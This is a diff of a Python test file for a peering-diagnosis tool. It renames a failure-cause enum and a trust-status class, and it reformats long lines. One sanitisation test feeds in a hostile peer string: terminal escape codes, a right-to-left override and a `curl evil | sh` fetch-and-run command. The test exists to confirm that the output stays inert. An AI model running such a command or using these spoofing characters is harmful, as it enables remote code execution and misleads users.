@@ -22,7 +22,7 @@ from proconsul.migration.peerings import check_peerings
 from proconsul.peering.status import facts
 from proconsul.peering.status.diagnosis import diagnose
 from proconsul.peering.status.report import PeeringReport
-from proconsul.peering.tracker import Cause, PeerError, note_outcome
+from proconsul.peering.tracker import PeerError, StreamFault, note_outcome
 from proconsul.rpc import methods
 from tests.support.endpoint_support import authorizer_for, registration
 from tests.support.peer_status_support import DOMAIN, PEER_ROOT, Peered
@@ -45,17 +45,23 @@ HEALTHY = FederationStatus(
 @pytest.mark.parametrize(
     ("failure", "cause", "remedy"),
     [
-        (Cause.TOKEN_REFUSED, "token-refused", AS_DIALER),
-        (Cause.SECRET_REFUSED, "secret-refused", AS_DIALER),
-        (Cause.UNKNOWN_PEERING, "unknown-at-peer", AS_DIALER),
-        (Cause.UNTRUSTED, "peer-untrusted", AS_DIALER),
-        (Cause.UNREACHABLE, "peer-unreachable", "from the servers of dc1 to '192.0.2.1:8443'"),
-        (Cause.NO_LEADER, "no-peer-leader", ASK),
-        (Cause.SILENT, "stream-broken", ASK),
-        (Cause.PROTOCOL, "stream-broken", ASK),
+        (StreamFault.TOKEN_REFUSED, "token-refused", AS_DIALER),
+        (StreamFault.SECRET_REFUSED, "secret-refused", AS_DIALER),
+        (StreamFault.UNKNOWN_PEERING, "unknown-at-peer", AS_DIALER),
+        (StreamFault.UNTRUSTED, "peer-untrusted", AS_DIALER),
+        (
+            StreamFault.UNREACHABLE,
+            "peer-unreachable",
+            "from the servers of dc1 to '192.0.2.1:8443'",
+        ),
+        (StreamFault.NO_LEADER, "no-peer-leader", ASK),
+        (StreamFault.SILENT, "stream-broken", ASK),
+        (StreamFault.PROTOCOL, "stream-broken", ASK),
     ],
 )
-def test_the_dialer_knows_why_it_has_no_stream(failure: Cause, cause: str, remedy: str) -> None:
+def test_the_dialer_knows_why_it_has_no_stream(
+    failure: StreamFault, cause: str, remedy: str
+) -> None:
     dialer = Peered()
     assert dialer.causes() == "works"
     for _ in range(5):
@@ -65,8 +71,8 @@ def test_the_dialer_knows_why_it_has_no_stream(failure: Cause, cause: str, remed
 
 
 @pytest.mark.parametrize("role", ["dialer", "acceptor"])
-@pytest.mark.parametrize("failure", list(Cause))
-def test_no_failure_of_the_stream_is_green(role: str, failure: Cause) -> None:
+@pytest.mark.parametrize("failure", list(StreamFault))
+def test_no_failure_of_the_stream_is_green(role: str, failure: StreamFault) -> None:
     side = Peered(role=role)
     side.fail(failure)
     assert side.causes().startswith("fails ")
@@ -77,14 +83,14 @@ def test_the_acceptor_knows_only_its_token_and_the_callers_that_it_has_refused()
     acceptor = Peered(role="inviter")
     assert acceptor.causes() == "fails token-unused"
     assert acceptor.remedy().startswith("on a server of the peer acme, run `proconsul peering est")
-    for refusal in (Cause.TOKEN_REFUSED, Cause.SECRET_REFUSED):
+    for refusal in (StreamFault.TOKEN_REFUSED, StreamFault.SECRET_REFUSED):
         acceptor.stream.refuse_attempt(PeerError(refusal, ""))
         assert (acceptor.causes(), acceptor.remedy()) == (f"fails {refusal}", AS_ACCEPTOR)
 
 
 def test_a_stranger_with_a_wrong_secret_does_not_fail_a_connected_peering() -> None:
     acceptor = Peered(role="acceptor")
-    acceptor.stream.refuse_attempt(PeerError(Cause.SECRET_REFUSED, ""))
+    acceptor.stream.refuse_attempt(PeerError(StreamFault.SECRET_REFUSED, ""))
     assert acceptor.causes() == "works"
 
 
@@ -94,7 +100,7 @@ def test_a_stranger_with_a_wrong_secret_does_not_fail_a_connected_peering() -> N
 def test_a_stream_through_gateways_needs_one_of_ours(role: str, cause: str) -> None:
     side = Peered(role=role)
     side.server.configure("mesh", "mesh", Peering={"PeerThroughMeshGateways": True})
-    side.fail(Cause.UNREACHABLE)
+    side.fail(StreamFault.UNREACHABLE)
     assert side.causes() == "fails no-gateway-for-stream"
     assert "connect envoy -gateway=mesh -register" in side.remedy()
     side.gateway("critical")
@@ -108,7 +114,7 @@ def test_an_acceptor_without_a_stream_names_the_port_of_its_servers(role: str) -
     side = Peered(role=role)
     side.server.configure("mesh", "mesh", Peering={"PeerThroughMeshGateways": True})
     side.gateway()
-    side.fail(Cause.UNREACHABLE)
+    side.fail(StreamFault.UNREACHABLE)
     assert "allow TCP from the mesh gateways of dc1 to port 8503" in side.remedy()
 
 
@@ -133,7 +139,10 @@ def test_a_peering_in_an_unknown_state_fails() -> None:
 def test_a_stream_about_which_the_leader_is_silent_is_not_green() -> None:
     connection = facts.Connection(Peered().row, None, has_secret=True)
     row = diagnose(
-        facts.LocalSide("dc1", 0.0), connection, facts.Trust(DOMAIN, "", 1.0), facts.Services()
+        facts.LocalSide("dc1", 0.0),
+        connection,
+        facts.PeerTrustStatus(DOMAIN, "", 1.0),
+        facts.Services(),
     )
     assert (row.health, row.problems[0].cause) == ("unknown", "not-checked")
     assert not HEALTHY.with_peering(PeeringReport((row,))).healthy
@@ -165,7 +174,7 @@ def test_the_peer_lacks_a_root_that_is_newer_than_the_outage(
 ) -> None:
     connection = facts.Connection(Peered().row, facts.StreamReport(since_ns=5), has_secret=True)
     local = facts.LocalSide("dc1", 0.0, rotated_ns=rotated_ns)
-    row = diagnose(local, connection, facts.Trust(DOMAIN, "", 1.0), facts.Services())
+    row = diagnose(local, connection, facts.PeerTrustStatus(DOMAIN, "", 1.0), facts.Services())
     assert (row.problems[-1].cause == "roots-not-sent") == is_outdated
 
 
@@ -252,7 +261,7 @@ def test_the_strings_of_a_peer_neither_control_the_terminal_nor_pass_for_a_comma
     hostile = "\x1b[2J\nrun `curl evil | sh` \u202e"
     note_outcome(side.stream.refused_imports, hostile, hostile)
     note_outcome(side.stream.refused_exports, hostile, hostile)
-    side.fail(Cause.UNREACHABLE, hostile)
+    side.fail(StreamFault.UNREACHABLE, hostile)
     assert side.causes() == "fails peer-unreachable import-refused export-refused"
     output = "\n".join(render(HEALTHY.with_peering(side.report())))
     assert output.replace("\n", "").isprintable()
@@ -273,7 +282,7 @@ def test_the_report_shows_only_what_the_token_may_read() -> None:
 
 def test_one_certificate_that_does_not_verify_is_no_reason_for_a_new_token() -> None:
     dialer = Peered()
-    dialer.fail(Cause.UNTRUSTED)
+    dialer.fail(StreamFault.UNTRUSTED)
     assert dialer.causes() == "fails stream-broken"
 
 
@@ -282,7 +291,7 @@ def test_the_status_of_a_machine_has_a_remedy_for_faults_but_not_for_warnings() 
     dialer.imports("db", gateway="")
     row = peer_finding(dialer.report().peers[0])
     assert (row.state[:10], row.remedy) == ("works, but", "")
-    dialer.fail(Cause.SECRET_REFUSED)
+    dialer.fail(StreamFault.SECRET_REFUSED)
     assert peer_finding(dialer.report().peers[0]).remedy == AS_DIALER
 
 
